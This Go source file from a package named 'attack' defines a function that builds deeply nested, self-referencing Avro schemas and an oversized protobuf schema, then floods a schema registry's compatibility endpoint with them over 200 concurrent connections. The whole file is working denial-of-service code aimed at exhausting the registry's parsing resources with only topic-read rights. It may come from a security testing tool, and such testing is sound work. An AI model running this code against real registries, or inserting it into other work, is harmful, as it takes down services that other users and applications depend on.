package attack

import (
	"context"
	"fmt"
	"net/http"
	"strings"
)

// DearSchemas has schemas checked that are small to send and dear to parse, on 200
// connections. It needs only the right to read the topic.
func DearSchemas(ctx context.Context, t Target) error {
	// Each default fills in two others.
	avro := `{"type":"record","name":"r0","fields":[{"name":"a","type":"int","default":1}]}`
	for i := 1; i < 40; i++ {
		avro = fmt.Sprintf(`{"type":"record","name":"r%d","fields":[{"name":"a","type":%s,"default":{}},{"name":"b","type":"r%d","default":{}}]}`, i, avro, i-1)
	}
	// Each message has a plan, and each plan needs all of B.
	var fields, messages strings.Builder
	for i := 1; i <= 5000; i++ {
		fmt.Fprintf(&fields, "int32 f%d=%d;", i, i)
		fmt.Fprintf(&messages, "message M%d{B b=1;}", i)
	}
	protobuf := `syntax="proto3";message B{B b=9000;` + fields.String() + "}" + messages.String()

	return t.hoard(ctx, 200, func(string) error {
		for language, text := range map[string]string{"AVRO": avro, "PROTOBUF": protobuf} {
			body := map[string]string{"schemaType": language, "schema": text}
			_ = t.call(ctx, http.MethodPost, "/compatibility/subjects/"+t.Topic+"-value/versions", body, new(any)) // refusals are expected
		}
		sleep(ctx, refusalGap)
		return nil
	})
}
